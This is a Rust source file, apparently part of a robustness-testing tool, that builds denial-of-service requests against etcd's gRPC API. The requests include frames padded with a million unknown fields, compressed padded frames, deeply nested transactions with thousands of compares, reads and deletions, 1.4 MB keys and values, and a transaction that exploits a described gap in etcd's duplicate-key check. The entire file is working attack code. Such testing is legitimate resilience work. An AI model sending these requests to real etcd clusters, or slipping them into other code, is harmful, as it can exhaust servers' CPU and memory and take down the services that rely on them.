//! The expensive calls of the attacks.
use std::{
    io::Write,
    ops::Range,
    sync::{LazyLock, OnceLock},
};

use bytes::Bytes;
use detcd_node::proto::{
    etcdserverpb::{
        Compare, DeleteRangeRequest, HashKvRequest, LeaseKeepAliveRequest, LeaseRevokeRequest, LeaseTimeToLiveRequest,
        PutRequest, RangeRequest, RequestOp, SnapshotRequest, TxnRequest, WatchRequest,
        compare::{CompareResult, CompareTarget, TargetUnion},
        range_request::{SortOrder, SortTarget},
        request_op::Request as Op,
        watch_request::RequestUnion,
    },
    v3electionpb::LeaderRequest,
    v3lockpb::UnlockRequest,
};
use flate2::{Compression, write::GzEncoder};
use http_body_util::BodyExt;
use prost::Message;
use tonic::{Code, Status};

use crate::client::{
    Connection,
    fill::TXN_OPS,
    watches::{self, prefix},
};

/// The prefix of the keys that the attacks read. `hostile` writes these keys beforehand.
pub const BULK: &str = "bulk/";
/// The id of a lease to which many keys with the prefix `LEASED` are attached. The id is small so that its encoding is
/// short, which lets more puts fit into one request.
pub const LEASE: i64 = 1;
pub const LEASED: &str = "leased/";
/// The prefix of the very long keys that some attacks use.
const LONG: &str = "long/";
/// The number of keys that get large values, and also the number of long keys.
pub const LARGE_KEYS: u64 = TXN_OPS as u64;
/// The number of short keys. Each has three bytes, so that as many as possible fit into one request.
pub const SHORT_KEYS: u32 = 160_000;
/// The number of short keys that [`many_mixed_compares`] reads.
pub const COMPARED_KEYS: u32 = 300_000;
/// The ids of the leases that [`many_leases`] uses. No other attack uses them.
pub const MANY_LEASES: Range<i64> = 200_000..304_000;
/// The length of the prefix that gRPC puts before each message.
const PREFIX_BYTES: usize = 5;

pub fn range_of(start: &str) -> RangeRequest {
    let (key, range_end) = prefix(start);
    RangeRequest { key, range_end, ..Default::default() }
}

pub enum Call {
    Range(RangeRequest),
    Put(PutRequest),
    Txn(TxnRequest),
    /// A transaction that [`framed`] has already encoded. Its response is not decoded, so that the attacker leaves the
    /// CPUs to the servers.
    FramedTxn(Bytes),
    /// An encoded request for the gRPC method with this path. Only the first part of the response is awaited.
    Framed(&'static str, Bytes),
    Delete(DeleteRangeRequest),
    Revoke(i64),
    LeaseKeys(i64),
    Hash,
    Snapshot,
}

impl Call {
    pub async fn send(self, connection: &mut Connection) -> Result<(), Status> {
        let failed = |error: hyper::Error| Status::unavailable(error.to_string());
        match self {
            Call::Range(range) => connection.kv.range(range).await.map(drop),
            Call::Put(put) => connection.kv.put(put).await.map(drop),
            Call::Txn(txn) => connection.kv.txn(txn).await.map(drop),
            Call::FramedTxn(frame) => {
                let response = connection.raw("/etcdserverpb.KV/Txn", frame).await.map_err(failed)?;
                let answer = response.into_body().collect().await.map_err(failed)?;
                let status = answer.trailers().and_then(Status::from_header_map);
                status.filter(|status| status.code() == Code::Ok).map(drop).ok_or_else(|| Status::unknown("rejected"))
            }
            Call::Framed(path, frame) => {
                let mut answer = connection.raw(path, frame).await.map_err(failed)?.into_body();
                let first = answer.frame().await.transpose().map_err(failed)?;
                first.filter(|frame| frame.is_data()).map(drop).ok_or_else(|| Status::unknown("rejected"))
            }
            Call::Delete(delete) => connection.kv.delete_range(delete).await.map(drop),
            Call::LeaseKeys(id) => {
                connection.lease.lease_time_to_live(LeaseTimeToLiveRequest { id, keys: true }).await.map(drop)
            }
            Call::Hash => connection.maintenance.hash_kv(HashKvRequest::default()).await.map(drop),
            Call::Snapshot => {
                let mut parts = connection.maintenance.snapshot(SnapshotRequest {}).await?.into_inner();
                while parts.message().await?.is_some() {}
                Ok(())
            }
            Call::Revoke(id) => connection.lease.lease_revoke(LeaseRevokeRequest { id }).await.map(drop),
        }
    }
}

/// Encodes a message with the length prefix of gRPC.
pub fn framed(message: &impl Message) -> Bytes {
    framed_with(message, &[])
}

fn framed_with(message: &impl Message, padding: &[u8]) -> Bytes {
    let message = [&message.encode_to_vec(), padding].concat();
    with_prefix(false, &message)
}

fn with_prefix(is_compressed: bool, message: &[u8]) -> Bytes {
    [&[is_compressed.into()], &(message.len() as u32).to_be_bytes()[..], message].concat().into()
}

fn op(request: Op) -> RequestOp {
    RequestOp { request: Some(request) }
}

pub fn counts(_: u64) -> Call {
    let count = || op(Op::RequestRange(RangeRequest { count_only: true, ..range_of(BULK) }));
    Call::Txn(TxnRequest { success: (0..TXN_OPS).map(|_| count()).collect(), ..Default::default() })
}

pub fn leader(_: u64) -> Call {
    Call::Framed("/v3electionpb.Election/Leader", framed(&LeaderRequest { name: BULK.trim_end_matches('/').into() }))
}

/// Returns one `(gRPC path, encoded request)` pair for each of five methods. Every request is padded with a million
/// unknown fields.
fn padded_frames() -> [(&'static str, Bytes); 5] {
    let padding = [15 << 3, 0].repeat(1_000_000);
    let watch = WatchRequest { request_union: Some(RequestUnion::CreateRequest(watches::create("none"))) };
    [
        ("/etcdserverpb.KV/Range", framed_with(&range_of("none"), &padding)),
        ("/etcdserverpb.KV/Txn", framed_with(&TxnRequest::default(), &padding)),
        ("/etcdserverpb.Watch/Watch", framed_with(&watch, &padding)),
        ("/etcdserverpb.Lease/LeaseKeepAlive", framed_with(&LeaseKeepAliveRequest { id: LEASE }, &padding)),
        ("/v3lockpb.Lock/Unlock", framed_with(&UnlockRequest { key: "none".into() }, &padding)),
    ]
}

pub fn padded(number: u64) -> Call {
    static CALLS: LazyLock<[(&str, Bytes); 5]> = LazyLock::new(padded_frames);
    let (path, frame) = CALLS[number as usize % CALLS.len()].clone();
    Call::Framed(path, frame)
}

pub fn compressed(number: u64) -> Call {
    fn compress(frame: &[u8]) -> Bytes {
        let mut encoder = GzEncoder::new(Vec::new(), Compression::fast());
        let message = encoder.write_all(&frame[PREFIX_BYTES..]).and_then(|()| encoder.finish());
        with_prefix(true, &message.expect("it writes to memory"))
    }
    static CALLS: LazyLock<[(&str, Bytes); 5]> =
        LazyLock::new(|| padded_frames().map(|(path, frame)| (path, compress(&frame))));
    let (path, frame) = CALLS[number as usize % CALLS.len()].clone();
    Call::Framed(path, frame)
}

pub fn page(_: u64) -> Call {
    Call::Range(RangeRequest { limit: 500, ..range_of(BULK) })
}

pub fn sorted(_: u64) -> Call {
    Call::Range(largest_values())
}

fn largest_values() -> RangeRequest {
    let (sort_order, sort_target) = (SortOrder::Descend as i32, SortTarget::Value as i32);
    RangeRequest { sort_order, sort_target, limit: 10, ..range_of(BULK) }
}

pub fn large_key(number: u64) -> PutRequest {
    PutRequest { key: format!("large/{}", number % LARGE_KEYS).into(), ..Default::default() }
}

pub fn large_value(number: u64) -> Call {
    Call::Put(large_put(number))
}

pub fn large_put(number: u64) -> PutRequest {
    PutRequest { value: long_bytes("", number), ..large_key(number) }
}

pub fn long_key_put(number: u64) -> PutRequest {
    PutRequest { key: long_bytes(LONG, number), ..Default::default() }
}

/// Returns a byte string of 1.4 MB that begins with `start`. Only the last byte depends on `number`. That byte is
/// scrambled, so that the strings for consecutive numbers are not already sorted.
fn long_bytes(start: &str, number: u64) -> Bytes {
    let mut bytes = Vec::from(start);
    bytes.resize(1_400_000, 7);
    *bytes.last_mut().expect("it is long") = (number * 37) as u8;
    bytes.into()
}

pub fn sorted_large_values(_: u64) -> Call {
    let (key, range_end) = prefix("large/");
    Call::Range(RangeRequest { key, range_end, keys_only: true, ..largest_values() })
}

pub fn delete_long_keys() -> Call {
    delete(LONG)
}

pub fn kept_values() -> Call {
    let puts = (0..LARGE_KEYS).map(|number| PutRequest { ignore_value: true, ..large_key(number) });
    Call::Txn(TxnRequest { success: puts.map(|put| op(Op::RequestPut(put))).collect(), ..Default::default() })
}

pub fn largest_txn(_: u64) -> Call {
    static FRAME: LazyLock<Bytes> = LazyLock::new(|| framed(&full_txn(20, |_, key| Op::RequestPut(short_put(key)))));
    Call::FramedTxn(FRAME.clone())
}

/// Builds a transaction that compares and deletes the keys under [`LEASED`], and also puts many short keys. If `number`
/// is even, the puts attach the short keys to [`LEASE`]. If it is odd, they detach them.
pub fn slowest_txn(number: u64) -> Call {
    fn frame(lease: i64) -> Bytes {
        let put = |_, key| Op::RequestPut(PutRequest { lease, prev_kv: lease == 0, ..short_put(key) });
        let mut txn = full_txn(16, put);
        let (key, range_end) = prefix(LEASED);
        let compare = Compare { key: key.clone(), range_end: range_end.clone(), ..Default::default() };
        let (result, target_union) = (CompareResult::Greater as i32, Some(TargetUnion::Version(-1)));
        txn.compare.push(Compare { result, target_union, ..compare });
        txn.success.push(op(Op::RequestDeleteRange(DeleteRangeRequest { key, range_end, prev_kv: false })));
        framed(&txn)
    }
    static FRAMES: LazyLock<[Bytes; 2]> = LazyLock::new(|| [LEASE, 0].map(frame));
    Call::FramedTxn(FRAMES[number as usize % 2].clone())
}

pub fn txn_with_ranges(_: u64) -> Call {
    let range = |key| RangeRequest { key: short_key(key), range_end: short_key(key + 5), ..Default::default() };
    let put_or_range =
        |at, key| if at % 2 == 0 { Op::RequestPut(short_put(key)) } else { Op::RequestRange(range(key)) };
    static FRAME: OnceLock<Bytes> = OnceLock::new();
    Call::FramedTxn(FRAME.get_or_init(|| framed(&full_txn(16, put_or_range))).clone())
}

pub fn many_compares(_: u64) -> Call {
    static FRAME: LazyLock<Bytes> = LazyLock::new(|| framed(&full_of_compares(16, |_| Bytes::new())));
    Call::FramedTxn(FRAME.clone())
}

pub fn many_range_compares(_: u64) -> Call {
    static FRAME: LazyLock<Bytes> = LazyLock::new(|| framed(&full_of_compares(11, |key| short_key(key + 50_000))));
    Call::FramedTxn(FRAME.clone())
}

/// Builds a transaction whose first compare covers all [`COMPARED_KEYS`] and succeeds. Every other compare is alone in
/// a nested transaction, so that the server cannot skip any of them.
pub fn many_mixed_compares(_: u64) -> Call {
    fn frame() -> Bytes {
        let mut txn = nest(7, |lowest, at, key| {
            let (target, operand) = operand(at, key.into());
            let compare = vec![Compare {
                result: (at / 5 % 4) as i32,
                target: target as i32,
                key: short_key(key),
                range_end: short_key(key + COMPARED_KEYS - SHORT_KEYS),
                target_union: Some(operand),
            }];
            lowest.success.push(op(Op::RequestTxn(TxnRequest { compare, ..Default::default() })));
        });
        let result = CompareResult::Greater as i32;
        txn.compare.push(Compare {
            result,
            key: short_key(0),
            range_end: short_key(COMPARED_KEYS),
            ..Default::default()
        });
        txn.success.push(op(Op::RequestPut(short_put(0))));
        framed(&txn)
    }
    static FRAME: LazyLock<Bytes> = LazyLock::new(frame);
    Call::FramedTxn(FRAME.clone())
}

fn operand(field: u32, number: i64) -> (CompareTarget, TargetUnion) {
    match field % 5 {
        0 => (CompareTarget::Mod, TargetUnion::ModRevision(number % 16_000)),
        1 => (CompareTarget::Create, TargetUnion::CreateRevision(number % 16_000)),
        2 => (CompareTarget::Version, TargetUnion::Version(number % 100)),
        3 => (CompareTarget::Lease, TargetUnion::Lease(number % 100)),
        _ => (CompareTarget::Value, TargetUnion::Value(format!("v{:02}", number % 100).into())),
    }
}

pub fn many_nested_txns(_: u64) -> Call {
    static FRAME: LazyLock<Bytes> = LazyLock::new(|| {
        let mut txn = full_txn(45, |_, _| Op::RequestTxn(TxnRequest::default()));
        txn.success.push(op(Op::RequestPut(short_put(0))));
        framed(&txn)
    });
    Call::FramedTxn(FRAME.clone())
}

pub fn many_reads(_: u64) -> Call {
    static FRAME: LazyLock<Bytes> = LazyLock::new(|| {
        let mut txn =
            full_txn(20, |_, key| Op::RequestRange(RangeRequest { key: short_key(key), ..Default::default() }));
        txn.success.push(op(Op::RequestPut(short_put(0))));
        framed(&txn)
    });
    Call::FramedTxn(FRAME.clone())
}

pub fn many_kept_values(_: u64) -> Call {
    let put = |_, key| Op::RequestPut(PutRequest { ignore_value: true, ..short_put(key) });
    static FRAME: OnceLock<Bytes> = OnceLock::new();
    Call::FramedTxn(FRAME.get_or_init(|| framed(&full_txn(16, put))).clone())
}

pub fn many_deletions(_: u64) -> Call {
    let range = |key| DeleteRangeRequest { key: short_key(key), range_end: short_key(key + 5), prev_kv: false };
    static FRAME: OnceLock<Bytes> = OnceLock::new();
    Call::FramedTxn(FRAME.get_or_init(|| framed(&full_txn(13, |_, key| Op::RequestDeleteRange(range(key))))).clone())
}

/// Builds a transaction that deletes keys and then puts them with `ignore_value`. etcd does not reject it for duplicate
/// keys, because its check overlooks the deletion of an open-ended range.
pub fn kept_and_deleted(_: u64) -> Call {
    static FRAME: LazyLock<Bytes> = LazyLock::new(|| {
        let mut txn = full_txn(16, |_, key| Op::RequestPut(PutRequest { ignore_value: true, ..short_put(key) }));
        let last = DeleteRangeRequest { key: short_key(SHORT_KEYS - 100), range_end: "\0".into(), prev_kv: false };
        txn.success.insert(0, op(Op::RequestDeleteRange(last)));
        framed(&txn)
    });
    Call::FramedTxn(FRAME.clone())
}

/// Builds a transaction that attaches keys to leases in a scattered order. Each key gets one lease if `number` is odd,
/// and another if it is even.
pub fn many_leases(number: u64) -> Call {
    fn frame(shift: u32) -> Bytes {
        let lease = |at: u32| MANY_LEASES.start + i64::from(at + shift) * 7_907 % (MANY_LEASES.end - MANY_LEASES.start);
        framed(&full_txn(13, |at, key| Op::RequestPut(PutRequest { lease: lease(at), ..short_put(key) })))
    }
    static FRAMES: LazyLock<[Bytes; 2]> = LazyLock::new(|| [0, 1].map(frame));
    Call::FramedTxn(FRAMES[number as usize % 2].clone())
}

/// Builds a nested transaction with `each` operations in every innermost transaction. `make(index, key_number)` builds
/// one operation. The key numbers come in a shuffled order.
fn full_txn(each: u32, make: impl Fn(u32, u32) -> Op) -> TxnRequest {
    nest(each, |lowest, at, key| lowest.success.push(op(make(at, key))))
}

/// Builds a nested transaction with `each` compares in every innermost transaction. A compare succeeds if its keys
/// exist. `end` maps a key number to the compare's range end.
fn full_of_compares(each: u32, end: fn(u32) -> Bytes) -> TxnRequest {
    let result = CompareResult::NotEqual as i32;
    let compare = |key| Compare {
        result,
        target_union: Some(TargetUnion::Version(0)),
        key: short_key(key),
        range_end: end(key),
        ..Default::default()
    };
    let mut txn = nest(each, |lowest, _, key| lowest.compare.push(compare(key)));
    txn.success.push(op(Op::RequestPut(short_put(0))));
    txn
}

/// Builds a tree of transactions that is three levels deep, with 20 children per parent. To fill the 8,000 leaves, it
/// calls `add(leaf, index, key_number)` `each` times per leaf. `index` counts the calls across all leaves.
fn nest(each: u32, add: impl Fn(&mut TxnRequest, u32, u32)) -> TxnRequest {
    let mut txns = vec![TxnRequest::default(); 8_000];
    (0..8_000 * each).for_each(|at| add(&mut txns[(at / each) as usize], at, at * 7_919 % SHORT_KEYS));
    while txns.len() > 1 {
        let ops = txns.chunks(20).map(|nested| nested.iter().cloned().map(Op::RequestTxn).map(op).collect());
        txns = ops.map(|success| TxnRequest { success, ..Default::default() }).collect();
    }
    txns.remove(0)
}

fn short_key(number: u32) -> Bytes {
    (0xf0_0000 + number).to_be_bytes()[1..].to_vec().into()
}

pub fn short_put(number: u32) -> PutRequest {
    PutRequest { key: short_key(number), ..Default::default() }
}

/// Builds a transaction with `keys` puts under the prefix `start`. `number` selects which keys are written.
fn puts(start: &str, number: u64, keys: usize) -> TxnRequest {
    let keys = (0..keys as u64).map(|n| format!("{start}/{:08}", number * TXN_OPS as u64 + n));
    let puts = keys.map(|key| PutRequest { key: key.into(), value: "a value".into(), ..Default::default() });
    TxnRequest { success: puts.map(|put| op(Op::RequestPut(put))).collect(), ..Default::default() }
}

pub fn large_txn(number: u64) -> Call {
    Call::Txn(puts("txn", number, TXN_OPS))
}

/// Builds 64 nested transactions of 64 puts each. They cannot have 128 puts each, because the parent's 64 operations
/// also count towards a nested transaction's limit of 128.
pub fn nested_txn(_: u64) -> Call {
    let nested = (0..TXN_OPS as u64 / 2).map(|number| op(Op::RequestTxn(puts("nested", number, TXN_OPS / 2))));
    Call::Txn(TxnRequest { success: nested.collect(), ..Default::default() })
}

/// Builds a transaction whose compares all succeed, and in which no two compares have the same range or operand.
pub fn wide_compares(number: u64) -> Call {
    let compare = (0..TXN_OPS as i64).map(|at| {
        let (target, operand) = match at % 4 {
            0 => (CompareTarget::Mod, TargetUnion::ModRevision(-at)),
            1 => (CompareTarget::Create, TargetUnion::CreateRevision(-at)),
            2 => (CompareTarget::Version, TargetUnion::Version(-at)),
            _ => (CompareTarget::Value, TargetUnion::Value(at.to_string().into())),
        };
        Compare {
            result: if at % 3 == 0 { CompareResult::NotEqual } else { CompareResult::Greater } as i32,
            target: target as i32,
            key: format!("{BULK}{at:08}").into(),
            range_end: prefix(BULK).1,
            target_union: Some(operand),
        }
    });
    Call::Txn(TxnRequest { compare: compare.collect(), ..puts("compared", number % 10, 1) })
}

pub fn write_and_read_all(number: u64) -> Call {
    let mut txn = puts("read", number % 10, 1);
    txn.success.extend(vec![op(Op::RequestRange(largest_values())); 4]);
    Call::Txn(txn)
}

pub fn delete_all() -> Call {
    delete(BULK)
}

fn delete(start: &str) -> Call {
    let (key, range_end) = prefix(start);
    Call::Delete(DeleteRangeRequest { key, range_end, ..Default::default() })
}
